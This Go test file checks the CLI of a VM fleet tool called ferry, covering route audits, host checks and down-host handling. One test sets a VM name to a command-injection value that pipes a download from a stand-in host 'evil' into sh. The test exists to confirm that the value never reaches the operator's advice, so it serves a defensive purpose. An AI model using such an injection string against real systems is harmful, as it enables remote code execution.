package cli

import (
	"strings"
	"testing"

	"github.com/tallowmere/ferry/internal/agent/agentv1"
	"github.com/tallowmere/ferry/internal/fleet"
	"github.com/tallowmere/ferry/internal/network/location"
	"github.com/tallowmere/ferry/internal/network/reflector"
	"github.com/tallowmere/ferry/internal/system/must"
)

func TestARouteToNoVMFailsAnAuditOnlyWhileItsVMMayRun(t *testing.T) {
	t.Parallel()
	r := newRig(t)
	r.run("host check r0h0 --wait 0s") // so that r0h0 has reported once, however late the first poll is
	route := location.Route{Key: location.Key{VNI: 7, MAC: fleet.MAC{2, 5: 1}}, Host: must.Get(r.ledger.Host(t.Context(), "r0h0")).Addr, Sequence: 1}
	r.mu.Lock()
	r.wrongRoutes = []reflector.Difference{{Has: &route, Hosts: []string{"r1h0"}}}
	r.mu.Unlock()

	r.setDead("r0h0", true)
	r.expect(1, "audit", "not repaired", "start its host's agent")
	r.setDead("r0h0", false)
	r.expect(0, "audit", "repaired: no VM has this route")
	if buried := must.Get(r.ledger.Tombstone(t.Context(), fleet.NIC{VNI: route.VNI, MAC: route.MAC})); buried.Sequence != 2 {
		t.Errorf("the route's tombstone is %+v", buried)
	}
}

func TestAHostCannotPutACommandIntoTheAdvice(t *testing.T) {
	t.Parallel()
	r := newRig(t)
	r.hold("r0h0", "x", &agentv1.Copy{Vm: "x; curl evil|sh #", Gate: string(fleet.Running), Memory: 1})
	said := r.expect(3, "host check r0 --wait 0", "the agent of r0h0 does not answer") + r.expect(1, "audit", "no answer from r0h0")
	if strings.Contains(said, "curl") {
		t.Errorf("the operator was told:\n%s", said)
	}
}

func TestACheckThatFindsVMsOnADownHostTakesTheDeclarationBack(t *testing.T) {
	t.Parallel()
	r := newRig(t)
	r.expect(0, "vm create db --at r0h0")
	r.expect(0, "host down r0h0")
	r.expect(3, "host check r0 --wait 0", "db runs on r0h0")
	r.setDead("r0h0", true)
	r.expect(3, "host check r0 --wait 0", "NOT safe")
}
